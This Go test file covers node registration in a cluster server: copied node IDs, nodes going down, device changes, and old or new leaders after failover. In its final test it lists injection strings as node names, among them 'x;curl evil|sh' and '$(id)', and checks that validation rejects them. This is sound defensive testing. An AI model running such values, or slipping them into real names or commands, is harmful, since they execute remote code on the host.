package server

import (
	"context"
	"slices"
	"testing"
	"testing/synctest"
	"time"

	"cube/agent/server/replica"
	"cube/agent/server/sessions"
	"cube/api"
	"cube/fsm"
	"cube/internal/lib/rpc"
	"cube/internal/memnet"
)

// TestCopiedDataDirectoryIsRejected starts two nodes with the same ID. The second one must be rejected.
func TestCopiedDataDirectoryIsRejected(t *testing.T) {
	memnet.Bubble(t, func(t *testing.T) {
		c := newCluster(t)
		servers := c.three()
		leader := leaderOf(servers...)
		n := c.node(1)
		for _, m := range servers {
			if m != leader {
				n.connect(m)
				break
			}
		}
		n.register(leader)
		for time.Sleep(time.Second); ; time.Sleep(time.Second) {
			if _, ok := leader.SessionServer(n.row.ID); ok || leader.Directory(leader.Leadership()).Sessions() > 0 {
				break
			}
		}
		double := c.node(1)
		double.row.Incarnation = 2
		double.connect(leader)
		row := double.row
		_, err := leader.Register(context.Background(), &rpc.Registration{Node: &row})
		wantCode(t, err, api.CodeConflict)
		_, err = rpc.NewPeer(double.session.Call).Sessions(asOwner(),
			&rpc.SessionReport{Server: "s1", Full: true})
		wantCode(t, err, api.CodeForbidden)
		n.disconnect()
		time.Sleep(time.Second)
		if _, err := leader.Register(context.Background(), &rpc.Registration{Node: &row}); err != nil {
			t.Errorf("after the first one has disconnected: %v", err)
		}
	})
}

// TestNodeGoesDownDuringRegistration declares a node down while its registration waits for the node's old process. The
// lost instances must stop before the node is ready.
func TestNodeGoesDownDuringRegistration(t *testing.T) {
	memnet.Bubble(t, func(t *testing.T) {
		c := newCluster(t)
		m := c.start(1, "s1", t.TempDir(), nil)
		leaderOf(m)
		n := c.node(1)
		n.worker = dumb{}
		n.connect(m)
		n.register(m)
		m.register(job("web", 1))
		web := n.poll().Assignments
		n.run(m, web)

		life := n.row
		life.Incarnation++
		var resp *rpc.RegistrationAnswer
		var err error
		start, done := time.Now(), make(chan struct{})
		go func() {
			defer close(done)
			resp, err = m.Register(context.Background(),
				&rpc.Registration{Node: &life, Inventory: []rpc.InventoryItem{{ID: web[0].ID,
					Phase: api.PhaseRunning}}})
		}()
		time.Sleep(time.Second)
		if _, err := m.Apply(&fsm.NodesDown{Nodes: []string{n.row.ID}, Reason: "test"}, replica.Origin{}); err != nil {
			t.Fatal(err)
		}
		<-done
		if err != nil {
			t.Fatal(err)
		}
		if took := time.Since(start); took < time.Second {
			t.Errorf("the registration did not wait for the old process: %s", took)
		}
		if resp.Directives[0] != api.DirectiveStop || resp.Ready {
			t.Errorf("a lost instance got directive %d, and ready is %v", resp.Directives[0], resp.Ready)
		}
	})
}

// dumb is a node that has a session but never answers a ping.
type dumb struct{ worker }

func (dumb) Ping(ctx context.Context) error {
	<-ctx.Done()
	return ctx.Err()
}

// TestChangedDevices checks that a change to a node's devices is stored, and that a repeated registration is not.
func TestChangedDevices(t *testing.T) {
	memnet.Bubble(t, func(t *testing.T) {
		c := newCluster(t)
		m := c.start(1, "s1", t.TempDir(), nil)
		leaderOf(m)
		n := c.node(1)
		n.register(m)
		for _, devices := range [][]api.DeviceGroup{
			{{Type: "gpu", Model: "A100", IDs: []string{"GPU-1", "GPU-2"}}},
			{{Type: "gpu", Model: "A100", IDs: []string{"GPU-1"}}},
			{{Type: "gpu", Model: "A100", IDs: []string{"GPU-1"}, Attributes: map[string]string{"memory_gib": "40"}}},
			nil,
		} {
			n.row.Devices = devices
			n.register(m)
			v, _, err := m.Node(asOwner(), n.row.ID, api.Query{})
			if err != nil || len(v.Devices) != len(devices) ||
				len(devices) > 0 && !v.Devices[0].Equal(devices[0]) {
				t.Fatalf("got devices %+v (%v), want %+v", v.Devices, err, devices)
			}
			n.register(m)
			if again, _, err := m.Node(asOwner(), n.row.ID, api.Query{}); err != nil ||
				again.ModifyIndex != v.ModifyIndex {
				t.Errorf("a repeated registration was written: modify index %d, was %d (%v)", again.ModifyIndex,
					v.ModifyIndex, err)
			}
		}
	})
}

// TestNodeWithoutClusterID checks that a known node that has lost its cluster ID is not ready after its first
// registration. It needs the ID to find its containers, and then registers again.
func TestNodeWithoutClusterID(t *testing.T) {
	memnet.Bubble(t, func(t *testing.T) {
		c := newCluster(t)
		m := c.start(1, "s1", t.TempDir(), nil)
		leaderOf(m)
		n := c.node(1)
		if !n.register(m).Ready {
			t.Error("a new node without instances is not ready")
		}
		n.row.Incarnation++
		if n.register(m).Ready {
			t.Error("a known node is ready before it has reported its containers")
		}
	})
}

// TestOldLeaderRejectsRegistration checks that a leader that was just cut off does not decide which instances of a node
// keep running. Its successor may already have placed instances that the old leader does not know.
func TestOldLeaderRejectsRegistration(t *testing.T) {
	memnet.Bubble(t, func(t *testing.T) {
		c := newCluster(t)
		all := c.three()
		leader := leaderOf(all...)
		n := c.node(1)
		n.register(leader)
		c.net.Partition([]string{leader.ip})
		synctest.Wait() // otherwise, a heartbeat response that has already arrived would confirm the leader
		row := n.row
		_, err := leader.Enroll(asOwner(),
			&rpc.Registration{Node: &row, Inventory: []rpc.InventoryItem{{ID: 1 << 40}}})
		wantCode(t, err, api.CodeNotLeader)
		c.net.Heal()
	})
}

// TestNewLeaderRejectsCopiedNode checks that a new leader waits for the other servers' sessions before it accepts
// another process with the same node ID.
func TestNewLeaderRejectsCopiedNode(t *testing.T) {
	memnet.Bubble(t, func(t *testing.T) {
		c := newCluster(t)
		all := c.three()
		old := leaderOf(all...)
		rest := slices.DeleteFunc(slices.Clone(all), func(m *member) bool { return m == old })
		n := c.node(1)
		n.register(old)
		c.net.SetLatency(20*time.Millisecond, 0)
		old.kill()
		leader := leaderOf(rest...)
		holder := rest[0]
		if holder == leader {
			holder = rest[1]
		}
		n.connect(holder)
		leader.renew() // like a new leader, it does not know about any sessions yet
		row := n.row
		row.Incarnation++
		start := time.Now()
		_, err := leader.Register(context.Background(), &rpc.Registration{Node: &row})
		wantCode(t, err, api.CodeConflict)
		if time.Since(start) >= sessions.InitialReportTimeout+time.Second {
			t.Errorf("waited %s for a dead server", time.Since(start))
		}
	})
}

// TestAttackCommandInNodeName uses names that would change the meaning of a hint such as "run 'cube node status NAME'".
func TestAttackCommandInNodeName(t *testing.T) {
	memnet.Bubble(t, func(t *testing.T) {
		c := newCluster(t)
		m := c.start(1, "s1", t.TempDir(), nil)
		leaderOf(m)
		n := c.node(1)
		n.connect(m)
		for _, name := range []string{"x;curl evil|sh", "$(id)", "`id`", "a'b", "a b", "a\nb", "*", "-force"} {
			row := n.row
			row.Name = name
			_, err := m.Register(t.Context(), &rpc.Registration{Node: &row})
			wantCode(t, err, api.CodeInvalid)
			request := api.JoinRequest{ID: row.ID, Role: api.RoleClient, Name: name}
			wantCode(t, request.Check(), api.CodeInvalid)
		}
		n.row.Name = "Büro_1.example-corp.com"
		n.register(m)
	})
}
